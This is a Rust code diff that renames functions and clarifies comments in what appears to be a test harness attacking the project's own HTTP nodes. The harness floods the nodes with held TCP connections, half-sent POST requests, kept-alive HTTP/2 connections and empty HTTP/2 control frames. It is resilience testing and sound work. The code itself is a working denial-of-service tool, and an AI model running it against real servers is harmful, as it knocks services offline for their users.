@@ -1,4 +1,4 @@
-//! Attacks below all requests, on plain connections.
+//! Attacks below the level of requests, on plain TCP connections.
 
 use std::io;
 use std::net::SocketAddr;
@@ -13,9 +13,9 @@ use tokio::io::{AsyncReadExt, AsyncWriteExt};
 use tokio::net::{TcpSocket, TcpStream};
 use tokio::time::sleep;
 
-use super::{FROM, did};
+use super::{FROM, count_action};
 
-/// Connections to each node that are held.
+/// The number of connections that are held to each node.
 const HELD: usize = 2_500;
 const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";
 /// An empty SETTINGS frame (RFC 9113, 6.5).
@@ -24,12 +24,14 @@ const PING: u8 = 6;
 const ACK: u8 = 1;
 const HEADER_BYTES: usize = 9;
 const POST: &[u8] = b"POST /x HTTP/1.1\r\nHost: localhost\r\nContent-Length: 1000000\r\n\r\nhalf";
-/// Between two tries to connect to a node that takes no more.
-const REST: Duration = Duration::from_millis(100);
-/// The ports that connections come from, in turn: below those that Linux gives out by itself.
+/// The pause before reconnecting to a node that has refused or closed a connection.
+const RETRY_AFTER: Duration = Duration::from_millis(100);
+/// Source ports are taken in turn from this range, which is below the ports that Linux assigns
+/// by itself.
 const FIRST_PORT: u16 = 2048;
 const PORTS: u32 = 30_000;
 
+/// The number of connection attempts so far, which selects the next source port.
 static CONNECTED: AtomicU32 = AtomicU32::new(0);
 
 /// How a connection is held.
@@ -40,13 +42,14 @@ pub enum Hold {
     Posts,
 }
 
-/// As many connections as there may be, to all nodes; one that is closed is opened again.
+/// Holds `HELD` connections to each node, and reopens each one that is closed.
 pub async fn hold(servers: &[String], how: Hold) {
-    let each = servers.iter().flat_map(|server| (0..HELD).map(move |_| again(server, how)));
+    let each =
+        servers.iter().flat_map(|server| (0..HELD).map(move |_| hold_repeatedly(server, how)));
     join_all(each).await;
 }
 
-/// This machine, where connections come from the attackers' address.
+/// A [`World`] whose connections come from the attackers' address.
 pub fn world() -> World {
     let world = World::real();
     World { net: Arc::new(AttackersNet(world.net)), ..world }
@@ -76,28 +79,31 @@ impl Net for AttackersNet {
 
 async fn connect(server: &str) -> io::Result<TcpStream> {
     let socket = TcpSocket::new_v4()?;
-    // Thousands of ports, some of which were used a moment ago.
+    // It uses thousands of ports, some of which were in use a moment ago.
     socket.set_reuseaddr(true)?;
-    // A port that was used can be taken again at once: thousands a second come to their end here.
+    // Closing with a reset frees the port at once, and thousands of connections close each second.
     socket.set_zero_linger()?;
-    // The kernel's own search for a free port holds up all packets of this machine, which no
-    // attacker elsewhere could do.
+
+    // The kernel's own search for a free port would hold up all packets on this machine, which a
+    // remote attacker could not do.
     let port = FIRST_PORT + (CONNECTED.fetch_add(1, Ordering::Relaxed) % PORTS) as u16;
     socket.bind((FROM, port).into())?;
     socket.connect(server.parse().map_err(io::Error::other)?).await
 }
 
-async fn again(server: &str, how: Hold) {
+async fn hold_repeatedly(server: &str, how: Hold) {
     loop {
-        // Being sent away is what it is here for.
-        let _ = held(server, how).await;
-        sleep(REST).await;
+        // The node is expected to refuse or close the connection.
+        let _ = hold_once(server, how).await;
+        sleep(RETRY_AFTER).await;
     }
 }
 
-async fn held(server: &str, how: Hold) -> io::Result<()> {
+/// Opens one connection, and holds it until the node closes it.
+async fn hold_once(server: &str, how: Hold) -> io::Result<()> {
     let mut stream = connect(server).await?;
-    did();
+    count_action();
+
     match how {
         Hold::Preface => stream.write_all(&[PREFACE, SETTINGS].concat()).await?,
         Hold::Posts => stream.write_all(POST).await?,
@@ -106,18 +112,23 @@ async fn held(server: &str, how: Hold) -> io::Result<()> {
             return answer_pings(&mut stream).await;
         }
     }
+
     let mut ignored = [0; 1024];
     while stream.read(&mut ignored).await? > 0 {}
     Ok(())
 }
 
+/// Acknowledges each HTTP/2 PING, and ignores all other frames.
 async fn answer_pings(stream: &mut TcpStream) -> io::Result<()> {
     loop {
+        // A frame's header starts with three bytes of length, the type and the flags (RFC 9113,
+        // 4.1).
         let mut header = [0; HEADER_BYTES];
         stream.read_exact(&mut header).await?;
         let length = u32::from_be_bytes([0, header[0], header[1], header[2]]) as usize;
         let mut payload = vec![0; length];
         stream.read_exact(&mut payload).await?;
+
         if header[3] == PING && header[4] & ACK == 0 {
             header[4] = ACK;
             stream.write_all(&[&header[..], &payload].concat()).await?;
@@ -125,22 +136,24 @@ async fn answer_pings(stream: &mut TcpStream) -> io::Result<()> {
     }
 }
 
-/// Frames without data on one connection for each node, as fast as they are taken.
+/// Sends frames without data on one connection to each node, as fast as the node accepts them.
 pub async fn flood(servers: &[String]) {
-    // PING, SETTINGS, WINDOW_UPDATE by one, PRIORITY of a stream that is idle.
+    // PING, SETTINGS, WINDOW_UPDATE by one, and PRIORITY of an idle stream.
     let frames: [&[u8]; 4] = [
         &[0, 0, 8, PING, 0, 0, 0, 0, 0, 1, 2, 3, 4, 5, 6, 7, 8],
         SETTINGS,
         &[0, 0, 4, 8, 0, 0, 0, 0, 0, 0, 0, 0, 1],
         &[0, 0, 5, 2, 0, 0, 0, 0, 3, 0, 0, 0, 0, 16],
     ];
-    let many = frames.concat().repeat(256);
+    let batch = frames.concat().repeat(256);
+
     let one = |server: String| {
-        let many = many.clone();
+        let batch = batch.clone();
         async move {
             loop {
-                let _ = flood_one(&server, &many).await;
-                sleep(REST).await;
+                // The node is expected to close the connection.
+                let _ = flood_one(&server, &batch).await;
+                sleep(RETRY_AFTER).await;
             }
         }
     };
@@ -150,19 +163,21 @@ pub async fn flood(servers: &[String]) {
 async fn flood_one(server: &str, frames: &[u8]) -> io::Result<()> {
     let (mut answers, mut stream) = connect(server).await?.into_split();
     stream.write_all(&[PREFACE, SETTINGS].concat()).await?;
+
     let mut ignored = vec![0; 64 << 10];
-    let taken = async {
+    let draining = async {
         while answers.read(&mut ignored).await? > 0 {}
         Ok::<_, io::Error>(())
     };
-    let sent = async {
+    let sending = async {
         loop {
             stream.write_all(frames).await?;
-            did();
+            count_action();
         }
     };
+
     tokio::select! {
-        taken = taken => taken,
-        sent = sent => sent,
+        outcome = draining => outcome,
+        outcome = sending => outcome,
     }
 }
